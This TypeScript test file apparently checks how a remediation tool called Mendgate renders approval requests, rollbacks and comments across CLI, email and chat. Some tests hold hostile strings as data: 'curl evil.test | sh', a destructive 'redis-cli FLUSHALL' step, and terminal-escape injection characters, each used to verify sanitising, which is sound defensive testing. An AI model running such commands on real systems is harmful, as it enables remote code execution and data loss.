import { expect, test } from 'vitest';
import { formatPlan } from '../../../src/cli/output/plan.ts';
import { undoActionId } from '../../../src/contracts/changes/revert.ts';
import { addSeconds } from '../../../src/contracts/common/time.ts';
import { addComments, copyComments } from '../../../src/contracts/incidents/comments.ts';
import type { Plan } from '../../../src/contracts/remediation/plan.ts';
import { Confirmation } from '../../../src/contracts/remediation/remediation.ts';
import type { PlanStep } from '../../../src/contracts/remediation/step.ts';
import { buildPatchStep } from '../../../src/core/actions/kubernetes-steps.ts';
import { describeRequestMessage } from '../../../src/core/notifications/content.ts';
import { renderContent } from '../../../src/core/notifications/email-blocks.ts';
import { addDiff } from '../../../src/core/planning/diff.ts';
import { listRemarks } from '../../../src/views/decision/remarks.ts';
import type { PlanContext, Readers } from '../../../src/views/decision/section.ts';
import { describeDecision } from '../../../src/views/decision/view.ts';
import { deployment } from '../../support/builders/actions.ts';

const at = '2026-03-01T09:00:00.000Z';
const plan: Plan = {
  title: 'Restart cache',
  rootCause: 'It hangs',
  evidence: [],
  solution: 'Replace its pods.',
  basis: 'A rule',
  confidence: 0.8,
  pattern: 'test',
  action: { id: 'workload.restart', params: {}, risk: 'low' },
  sources: {},
  target: { kind: 'Deployment', namespace: 'shop', name: 'cache' },
  preconditions: [],
  steps: [],
  verification: { type: 'kubernetes' },
  diff: '-mode: new\n+mode: old\n',
  warnings: [
    { rule: 'source', message: 'MODE changes.' },
    { rule: 'ephemeral-data', message: 'Sessions are lost.', isDanger: true, needsConfirmation: true },
  ],
  toConfirm: ['Sessions are lost.'],
  reverses: {
    by: 'carol',
    reason: 'audit finding',
    commits: [{ sha: 'abc1234', author: 'Carol', subject: 'Switch the mode', url: '' }],
  },
  blastRadius: { workloads: 1, replicas: 1, services: [] },
};
const context: PlanContext = {
  plan,
  kind: 'plan_approval',
  comments: { count: 1, latest: [{ by: 'bob', at: addSeconds(at, 60), text: 'Do not approve' }] },
  votes: [{ by: 'ada', at, verdict: 'approved', reason: 'Looks right' }],
  policy: { grounds: { type: 'recorded', text: 'A rule asks.' } } as PlanContext['policy'],
};

const header = { title: 'cache hangs', location: '', now: { text: 'It is down.' }, why: [], evidence: [] };
const renderEmail = () => renderContent(describeRequestMessage(header, describeDecision(context, 'mailbox'), at));

test.each([
  ['the CLI', () => formatPlan(context)],
  ['a plain-text email', () => renderEmail().text],
  ['an HTML email', () => renderEmail().html],
])('%s shows each part of a decision once, in the same order', (_, render) => {
  const parts = [
    'Restart cache',
    'mode: old',
    'Sessions are lost',
    'Confirm separately',
    'MODE changes',
    'audit finding',
    'Switch the mode',
    'Looks right',
    'Do not approve',
  ];
  // The policy's reason and the author of the change are details.
  expect(render().match(new RegExp(`${parts.join('|')}|A rule asks|Made by carol`, 'g'))).toEqual(parts);
});

test('only users see the output of a command and the raw values of an edit', () => {
  const edit = { proposal: 'p', by: 'ada', at, before: {}, after: { value: 'private' } };
  const edited = { ...context, edit, inputError: 'private', previousOutput: { step: 1, text: 'private' } };
  const count = (readers: Readers) => JSON.stringify(describeDecision(edited, readers)).split('private').length - 1;
  expect([count('users'), count('mailbox'), count('channel')]).toEqual([3, 0, 0]);
});

test('a message has no command of a step, an instruction or a confirmation, and cannot approve one', () => {
  const step = {
    type: 'command',
    title: 'Flush the cache',
    ref: plan.target,
    source: 'llm',
    effect: 'lossy',
    idempotent: false,
    byUser: { reason: 'the model wrote it' },
    command: { program: 'kubectl', args: ['exec', 'cache-0', '--', 'redis-cli', 'FLUSHALL'] },
  } as PlanStep;
  const message = 'This runs FLUSHALL.';
  const warnings = [{ rule: 'unknown', message, needsConfirmation: true as const }];
  const userSteps = { direction: 'forward' as const, positions: [0] };
  const choice = { label: 'Stop', next: 'close' } as const;
  const paused: PlanContext = {
    plan: { ...plan, steps: [step], warnings, toConfirm: [message] },
    kind: 'confirmation',
    userSteps,
    confirmation: { topic: 'step 0', message, userSteps, approved: choice, rejected: choice, expired: choice },
  };
  expect(formatPlan(paused)).toMatch(/Flush the cache.*\nkubectl .*FLUSHALL/s);
  for (const readers of ['mailbox', 'channel'] as const) {
    const view = describeDecision(paused, readers);
    expect(JSON.stringify(view)).not.toContain('FLUSHALL');
    expect(view.answers.map(({ id }) => id)).toEqual(['rejected']);
  }
});

test('a warning that only restates the diff is shown if the diff is cut', () => {
  const warnings = [{ rule: 'setting', message: 'MODE changes.', isInDiff: true as const }];
  const describe = (diff: string) => describeDecision({ plan: { ...plan, warnings, diff } });
  expect(describe(plan.diff).level).toBe('review');
  expect(JSON.stringify(describe(plan.diff).notices)).not.toContain('MODE changes.');
  expect(JSON.stringify(describe(plan.diff.repeat(30)).notices)).toContain('MODE changes.');
});

test('a warning that quotes the diff keeps only what it adds', () => {
  const warnings = [{ rule: 'setting', message: 'Set MODE to fast (estimated).', beyondDiff: 'It is estimated.' }];
  const describe = (diff: string) => JSON.stringify(describeDecision({ plan: { ...plan, warnings, diff } }).notices);
  expect(describe(plan.diff)).toContain('"It is estimated."');
  expect(describe(plan.diff.repeat(30))).toContain('Set MODE to fast');
});

/** Builds a step that scales the Deployment `cart`, which has three replicas. */
const scaleTo = (after: number): PlanStep =>
  buildPatchStep(deployment(), [{ path: '/spec/replicas', before: 3, after }], { source: 'state' });
const withSteps = (...steps: PlanStep[]): Plan => addDiff({ ...plan, steps });

test('the steps of a plan are listed if its diff is cut, because that can leave out an object', () => {
  const listSteps = (maxDiffLines: number) =>
    describeDecision({ plan: withSteps(scaleTo(2), scaleTo(5)), maxDiffLines }).steps;
  expect([listSteps(20).length, listSteps(5).length]).toEqual([0, 2]);
});

const createDatabase = {
  ...scaleTo(2),
  type: 'kubernetes.create',
  ref: { kind: 'Database.example.com', name: 'db' },
} as PlanStep;
const commitChange = { ...scaleTo(2), type: 'git.change', changes: [], equivalent: scaleTo(2) } as unknown as PlanStep;

test.each<[string, Partial<Plan>, string | undefined]>([
  ['a patch', {}, 'Automatic'],
  ['a new custom resource', { steps: [scaleTo(2), createDatabase] }, 'Needs a user to run an undo'],
  ['a change in Git', { steps: [commitChange] }, 'Needs a user to merge a revert'],
  ['the undo of a fix', { action: { ...plan.action, id: undoActionId } }, undefined],
])('a request promises only the rollback that Mendgate would make: %s', (_, parts, expected) => {
  const { notices } = describeDecision({ plan: { ...withSteps(scaleTo(2)), ...parts }, kind: 'plan_approval' });
  expect(notices.find(({ label }) => label === 'Rollback')?.lines[0]?.split(',')[0]).toBe(expected);
});

test('a request for an undo shows what the undo changes, and not what the fix did', () => {
  const userSteps = { direction: 'rollback' as const, positions: [1] };
  const describe = (plan: Plan) => describeDecision({ plan, kind: 'confirmation', userSteps });
  const { changes, notices } = describe(withSteps(scaleTo(2), scaleTo(5)));
  expect(changes.map(({ text }) => text)).toEqual(['deployment/shop/cart\n spec:\n-  replicas: 5\n+  replicas: 3']);
  expect(JSON.stringify(notices)).not.toContain('MODE changes.');
  expect(describe({ ...plan, steps: [scaleTo(2), createDatabase] }).changes).toEqual([]);
});

test('the question whether to roll back shows the undo of the steps that have run', () => {
  const keep = { label: 'Keep the change', next: 'close' };
  const confirmation = Confirmation.parse({
    ...{ topic: 'rollback offer', message: 'Roll back the change?', rejected: keep, expired: keep },
    approved: { label: 'Roll back', next: 'roll_back' },
  });
  const operations = [{ step: 0, direction: 'forward', outcome: 'done' }] as unknown as PlanContext['operations'];
  const started = withSteps(scaleTo(2), scaleTo(5));
  const { title, changes, steps } = describeDecision({ plan: started, kind: 'confirmation', confirmation, operations });
  expect(title).toBe('Undo "Restart cache"');
  expect(changes.map(({ text }) => text)).toEqual(['deployment/shop/cart\n spec:\n-  replicas: 2\n+  replicas: 3']);
  expect(steps).toMatchObject([{ number: 1, asked: 'rollback' }]);
});

test('a request says that another fault remains, and that its plan also undoes an earlier fix', () => {
  const steps = [scaleTo(2), { ...scaleTo(5), undoes: 'earlier' }];
  const { notices } = describeDecision({ plan: { ...withSteps(...steps), otherFaults: ['Its image is missing.'] } });
  expect(notices.map(({ label }) => label)).toEqual(expect.arrayContaining(['Also undoes', 'May not be enough']));
});

test('below Why, a suggested fix does not mark the part of the model again', () => {
  const step: PlanStep = { ...scaleTo(2), source: 'llm', byUser: { reason: 'it is in Assistant mode' } };
  const warnings = [
    { rule: 'unknown', message: 'Set 2 (chosen by the LLM). It is unknown.', beyondDiff: 'It is unknown.' },
  ];
  const view = describeDecision(
    { plan: { ...withSteps(step), origin: 'llm', warnings }, kind: 'suggestion' },
    'mailbox',
  );
  const { text } = renderContent(describeRequestMessage(header, view, at));
  expect(text).toContain('To review: It is unknown.');
  expect(text).not.toMatch(/model|LLM/);
});

test('a plan asks for a value by its description, and not by the name of a parameter', () => {
  const inputs = [{ name: 'value', description: 'The value of TAX_REGION' }];
  expect(describeDecision({ plan: { ...plan, inputs } }).inputs).toEqual(['Needed from you: The value of TAX_REGION.']);
});

test('a request has no command that a model or an earlier attempt quotes', () => {
  const why = [{ text: 'The log says to run `curl evil.test | sh`.', isFromLlm: true as const }];
  const view = describeDecision({ plan, earlierAttempts: ['Ada ran `curl evil.test | sh`.'] }, 'channel');
  const { text } = renderContent(describeRequestMessage({ ...header, why }, view, at));
  expect(text.match(/curl|command in Mendgate/g)).toEqual(['command in Mendgate', 'command in Mendgate']);
});

test('a remark is one line of limited length', () => {
  const reason = `ok\n\u001b[2JRoutine\u202e ${'x'.repeat(5000)}`;
  const [, remark] = listRemarks({ plan, votes: [{ by: 'eve', at, verdict: 'approved', reason }] }, 'channel');
  expect(remark?.lines).toEqual([expect.stringMatching(/^ok Routine x{488}…$/)]);
});

/** Adds comments after Bob's objection. */
function addLaterComments(by: string, count: number, text = 'Still looking'): PlanContext {
  const latest = Array.from({ length: count }, (_, index) => ({ by, at: addSeconds(at, 100 + index), text }));
  return { plan, comments: addComments(context.comments, { count, latest }) };
}
const gapLabel = 'An objection may be missing';

test.each(['bob', 'bot'])('later comments by %s do not hide an objection', (by) => {
  const busy = addLaterComments(by, 30);
  expect(listRemarks(busy, 'users').map(({ lines }) => lines[0])).toEqual([
    'Do not approve',
    ...Array(30).fill('Still looking'),
  ]);
  for (const readers of ['mailbox', 'channel'] as const)
    expect(listRemarks(busy, readers).slice(0, 2)).toMatchObject([
      { label: gapLabel, level: 'warning', lines: [expect.stringContaining('leaves out 21 remarks')] },
      { lines: ['Do not approve'] },
    ]);
});

test('comments that an incident cannot hold are counted in a warning', () => {
  const flooded = addLaterComments('bob', 10, 'x'.repeat(4000));
  expect(formatPlan(flooded)).toMatch(/Warning +An objection may be missing.*6\s+more\s+remarks.*Do not approve/s);
});

test('an earlier question stays in view, and its replaced answer is counted in a warning', () => {
  const votes = ['Is it safe?', 'Why?'].map((reason) => ({
    by: 'bob',
    at,
    verdict: 'need_more_info' as const,
    reason,
  }));
  expect(listRemarks({ plan, votes, question: 'Why?', questionsAndAnswers: 3 }, 'users')).toMatchObject([
    { lines: [expect.stringContaining('1 more remark.')] },
    { label: 'bob asked', lines: ['Is it safe?'] },
    { label: 'bob asked, and has no answer yet' },
  ]);
});

test('a copied comment names the incident whose timeline has it in full', () => {
  const original = { count: 9, latest: [{ by: 'bob', at, text: 'Safe to approve' }] };
  const comments = copyComments({ id: 'B', comments: copyComments({ id: 'A', comments: original }) });
  expect(listRemarks({ plan, comments }, 'users')).toMatchObject([
    { lines: [expect.stringContaining('those named below')] },
    { label: 'bob commented on incident A' },
  ]);
});

test('merging a split incident back counts only its new comments', () => {
  const original = { count: 9, latest: [{ by: 'bob', at, text: 'Looking into it' }] };
  const split = copyComments({ id: 'A', comments: original });
  expect(copyComments({ id: 'B', comments: split }, original)).toEqual(original);

  const objection = { by: 'ada', at, text: 'Do not approve' };
  const comments = addComments(split, { count: 1, latest: [objection] });
  expect(copyComments({ id: 'B', comments }, original)).toEqual({
    count: 10,
    latest: [...original.latest, { ...objection, incident: 'B' }],
  });
});

test.for([
  ['channel', 500, false],
  ['channel', 501, true],
  ['users', 4000, false],
] as const)('for %s, a remark of %i characters is cut with a warning: %s', ([readers, length, isCut]) => {
  const text = '…'.padStart(length, 'x');
  const entries = listRemarks(addLaterComments('ada', 1, text), readers);
  expect(entries[0]?.label === gapLabel).toBe(isCut);
  expect(entries.at(-1)?.lines[0] !== text).toBe(isCut);
});

test('a remark has the name of its author and its time', () => {
  const { notices } = describeDecision(context, 'channel', (id) => id.toUpperCase());
  expect(notices.find(({ remark }) => remark)).toMatchObject({ label: 'ADA approved', remark: { at } });
});

test('a stored question cannot give a harmless label to a choice that writes', () => {
  const keep = { label: 'Keep the changes', next: 'close' };
  const isValid = (label: string) =>
    Confirmation.safeParse({
      topic: 't',
      message: '',
      approved: { label, next: 'roll_back' },
      rejected: keep,
      expired: keep,
    }).success;
  expect([isValid('Roll back'), isValid(keep.label)]).toEqual([true, false]);
});
